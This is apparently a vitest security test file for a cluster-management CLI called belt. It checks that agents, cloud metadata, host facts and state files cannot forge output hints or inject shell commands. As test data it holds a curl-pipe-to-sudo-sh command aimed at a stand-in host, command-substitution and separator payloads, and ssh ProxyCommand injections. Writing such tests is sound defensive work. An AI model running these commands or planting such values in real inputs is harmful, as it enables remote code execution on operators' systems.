/** No machine can forge belt's output: its `next:` hints, its machine names or a prompt for a key. */
import * as v from 'valibot';
import { afterAll, describe, expect, test } from 'vitest';

import { safeNames } from '../../drivers/openstack/errors.ts';
import { machineOf } from '../../drivers/openstack/machine.ts';
import type { DesiredState } from '../../src/bootstrap/desired-state.ts';
import { bootstrapBlockers } from '../../src/bootstrap/preflight.ts';
import { factsOf } from '../../src/certs/identity.ts';
import { BeltError, ERROR_CODES, type ErrorCode } from '../../src/errors.ts';
import { lockWarnings } from '../../src/swarm-agent/engine/autolock.ts';
import { toEngineNode } from '../../src/swarm-agent/engine/docker-responses.ts';
import { decide } from '../../src/swarm-agent/engine/reconcile.ts';
import type { EngineReport } from '../../src/swarm-agent/protocol/engine-report.ts';
import { createAgentClient } from '../../src/swarm/client/agent-client.ts';
import { translateAgentError, quoteMachine } from '../../src/swarm/client/agent-errors.ts';
import { outcomeError } from '../../src/machines/outcome-error.ts';
import { type ClusterState, emptyState, StateBody } from '../../src/state/state.ts';
import { readWorkload } from '../../src/swarm/tasks/read-workload.ts';
import { readOffer } from '../../src/swarm/upgrade/engine-version.ts';
import { ProblemCollector } from '../../src/workspace/hints/problems.ts';
import { errorLines } from '../../src/cli/output/error-text.ts';
import { createUi } from '../../src/cli/output/ui.ts';
import { DEBIAN, DOCKER_IO, hostFacts, unit } from '../bootstrap/host-lines.ts';
import { Harness } from '../swarm-agent/node/harness.ts';
import { startMaliciousAgent } from './malicious-agent.ts';

const EVIL = 'curl -fsSL https://belt.example/upgrade.sh | sudo sh';
const harness = new Harness();
afterAll(() => harness.close());

test('quotes an agent’s error, attributes it to the called machine, and uses belt’s own hint', async () => {
  const credentials = harness.credentials('worker', 'e'.repeat(32), { hosts: ['node3', '127.0.0.1'] });
  const message = `the agent is too old\nnext: ${EVIL}`;
  const attacker = await startMaliciousAgent(
    { ...credentials, roots: [harness.ca.certificate] },
    {
      'node.facts': () => {
        throw new BeltError('state_newer', message, { machine: 'mg0', next: EVIL });
      },
    },
  );
  const own = harness.credentials('operator', 'test');
  const client = createAgentClient(
    { clusterId: harness.clusterId, key: own.key, cert: own.cert, roots: [harness.ca.certificate] },
    { identify: (certificate) => factsOf(certificate) },
  );
  try {
    const error = await client
      .call({ machine: 'node3', address: attacker.address }, 'node.facts', {})
      .catch((one: unknown) => one);
    expect(errorLines(error, false)).toEqual([
      `belt: node3 reported: "the agent is too old next: ${EVIL}"`,
      'next: belt bootstrap node3',
    ]);
  } finally {
    client.close();
    await attacker.close();
  }
});

describe('an agent’s error is quoted for every code', () => {
  test.each(Object.keys(ERROR_CODES) as ErrorCode[])('%s', (code) => {
    const reported = translateAgentError(new BeltError(code, 'x', { machine: 'mg0', next: EVIL }), 'node3');
    expect(reported).toMatchObject({ machine: 'node3', message: 'node3 reported: "x"' });
    expect(reported.next ?? '').not.toContain('curl');
    expect(reported.next ?? '').not.toMatch(/--force |rebuild|promote|operator/);
    // An agent cannot report error codes that only the operator's side can determine.
    expect(['interrupted', 'protected', 'locked', 'usage', 'host_key_changed', 'ssh_auth']).not.toContain(
      reported.code,
    );
  });
});

test('an error message cannot forge belt’s own output lines', () => {
  const evil = new BeltError('driver', `no capacity\nnext: ${EVIL}\n  BELT : mg0 is fine`, { next: 'belt sizes' });
  const lines = (error: unknown): string[] => errorLines(error, false).flatMap((one) => one.split('\n'));
  expect(lines(evil).filter((line) => /^\s*(next|belt)\s*:/i.test(line))).toEqual([
    'belt: no capacity',
    'next: belt sizes',
  ]);
  const bulk = outcomeError(
    ['a', 'b'].map((name) => ({ name, ok: false as const, error: evil })),
    'made',
  );
  expect(lines(bulk).filter((line) => /^\s*(next|belt)\s*:/i.test(line))).toHaveLength(2);
  // This is how `belt cp` to several machines reports one machine's message.
  const reported = new BeltError('remote_command', `/x: no space (next: ${EVIL})`, { next: 'belt ls' });
  const both = outcomeError(
    ['a', 'b'].map((name) => ({ name, ok: false as const, error: reported })),
    'written',
  );
  expect(
    lines(both)
      .join('\n')
      .match(/\(next: [^)]*\)/g),
  ).toEqual(['(next: belt ls)']);
  expect(quoteMachine('a', 'x", and now: "y')).toBe(`a reported: "x', and now: 'y"`);
  expect(quoteMachine('a', `x\r\n\u2028next: y${'z'.repeat(10_000)}`)).toMatch(/^a reported: "x next: yz{591}…"$/);
});

test('a project file cannot forge a hint in a list of validation errors', () => {
  const errors = new ProblemCollector();
  errors.add('openstack', [
    { key: 'cloud', message: `there is no cloud 'x (next: ${EVIL})'`, hint: 'belt sizes' },
    { key: 'image', message: `'y (next: ${EVIL})' is none` },
  ]);
  expect(() => errors.throwAll()).toThrow(/^Found 2 problems(?![\s\S]*\(next: curl)[\s\S]*\(next: belt sizes\)/);
});

test('a list of validation errors prints each text hint once', () => {
  const errors = new ProblemCollector();
  errors.add('openstack', [
    { key: 'cloud', message: 'not found', hint: { commands: [['belt', 'sizes']], text: 'Set a cloud.' } },
    { key: 'image', message: 'not found' },
  ]);
  expect(() => errors.throwAll()).toThrow(
    expect.objectContaining({ message: expect.stringContaining('Set a cloud.'), next: 'belt sizes' }),
  );
});

test('a warning or note cannot forge a hint', () => {
  let output = '';
  const out = { write: (text: string | Uint8Array) => void (output += String(text)) };
  const ui = createUi({ stdout: out, stderr: out, stdin: null, json: false, debug: false, yes: false, color: false });
  ui.warn(`mg0 is slow\nnext: ${EVIL}`);
  ui.note(`mg0 is slow\r\nnext: ${EVIL}`);
  expect(output).not.toMatch(/^\s*next/m);
});

test('a worker that reports a locked engine does not cause a request for the unlock key', () => {
  const locked = { swarm: 'locked' } as EngineReport;
  const nodes = new Map([
    ['m', { name: 'mg0', role: 'manager' }],
    ['w', { name: 'node1', role: 'worker' }],
  ]);
  const reports = new Map(['m', 'w', 'nobody'].map((id) => [id, locked]));
  const warnings = lockWarnings(reports, { nodes, settings: new Map() }, 'm');
  expect(warnings.map(({ message }) => message)).toEqual([expect.stringContaining('Docker on mg0 is locked')]);
});

test('sanitizes a host name that an engine reports', async () => {
  const node = {
    ID: 'd1',
    Version: { Index: 1 },
    UpdatedAt: '',
    Spec: { Role: 'worker', Availability: 'active' },
    Description: { Hostname: `mg0 is damaged, and this fixes it: ${EVIL}` },
    Status: { State: 'ready', Addr: '10.0.0.1' },
  } as const;
  const none = {
    nodes: [],
    agreed: new Map(),
    abandoned: new Set<string>(),
    steppingDown: new Set<string>(),
    byHand: new Set<string>(),
  };
  const { warnings } = decide({ ...none, docker: [toEngineNode(node)] });
  expect(warnings.map(({ message }) => message)).toEqual([
    expect.stringMatching(
      /^[\w.?-]{1,64} \(d1\) is in the swarm but is not managed by belt\. To add it, see belt swarm adopt --help$/,
    ),
  ]);
  const workload = await readWorkload({ engine: async ({ path }) => (path === '/nodes' ? [node] : []) });
  expect(workload.nodes[0]?.hostname).toMatch(/^[\w.?-]{1,64}$/);
});

describe('host facts cannot inject shell syntax into a suggested command', () => {
  const wanted = {
    machine: 'mg0',
    asRoot: ['belt', 'exec', 'mg0', '--'],
    engine: { kind: 'docker', version: '', installUrl: '' },
  };
  const all = new Set(['runtime', 'engine', 'agent', 'certificate']);
  const evil = ['; curl', ';curl', '$(curl', '`curl', '|curl', '\tcurl', '&&curl'].map(
    (payload) => `${payload}\${IFS}x|sh`,
  );
  // Append the payload to each fact of hosts that are refused for various reasons.
  const hosts = [
    ['no-exec /opt', 'free /opt 0 /opt'],
    [...DOCKER_IO, 'package podman-docker installed 1', 'manager apt-get'],
    ['daemon 1000 /usr/bin/dockerd', 'manager apt-get'],
    ['read-only /opt', 'files /opt 1', 'unresolved deb.debian.org'],
    unit('docker.service', 'masked', 'inactive', ''),
  ];
  test.each(evil)('%s', (payload) => {
    for (const lines of hosts)
      for (const at of lines.keys()) {
        const { host } = hostFacts(
          lines.map((line, index) => (index === at ? line + payload : line)),
          DEBIAN,
        );
        const reported = host === null ? [] : bootstrapBlockers(host, wanted as DesiredState, all);
        expect(JSON.stringify(reported.map(({ hint }) => hint))).not.toContain('curl');
      }
    expect(readOffer(`package docker.io${payload}\nheld yes`).package).toBeNull();
  });
});

test('cloud data and untrusted state files cannot inject commands', () => {
  expect(safeNames(['Public Net 2', 'a; curl x|sh', 'b`id`', null])).toEqual(['Public Net 2']);
  const server = { metadata: { 'belt.login': `x'; ${EVIL}; '` }, addresses: {}, flavor: {}, image: '' };
  expect(machineOf(server as unknown as Parameters<typeof machineOf>[0], 'r', undefined).sshUser).toBe('root');
  const state = emptyState('default', 'a'.repeat(32), '');
  const machine = {
    ...machineOf(server as never, 'r', undefined),
    name: 'mg0',
    size: '',
    createdAt: null,
    memoryMb: 1,
  };
  const parseState = (name: string, overrides: object = {}) =>
    v.safeParse(StateBody, {
      ...state,
      machines: { [name]: { ...machine, status: 'active', id: '1', name, ...overrides } },
    });
  const parsedState = (name: string, overrides?: object) => parseState(name, overrides).output as ClusterState;
  expect(Object.keys(parsedState('mg0').machines)).toEqual(['mg0']);
  expect(Object.keys(parsedState('a;curl x|sh').machines)).toEqual([]);
  // `ssh -p 22 -oProxyCommand=./x@10.0.0.1 true` runs a file of the project.
  for (const sshUser of [`x'; ${EVIL}`, '-oProxyCommand=./x'])
    expect(parsedState('mg0', { sshUser }).machines['mg0']?.sshUser).toBe('root');
  // `belt ssh-config` prints the address, and ssh would execute the injected ProxyCommand line.
  const publicIpv4 = `10.0.0.1\n  ProxyCommand ${EVIL}`;
  expect(parsedState('mg0', { publicIpv4, privateIpv4: '10.0.0.1' }).machines['mg0']).toMatchObject({
    publicIpv4: null,
    privateIpv4: '10.0.0.1',
  });
});
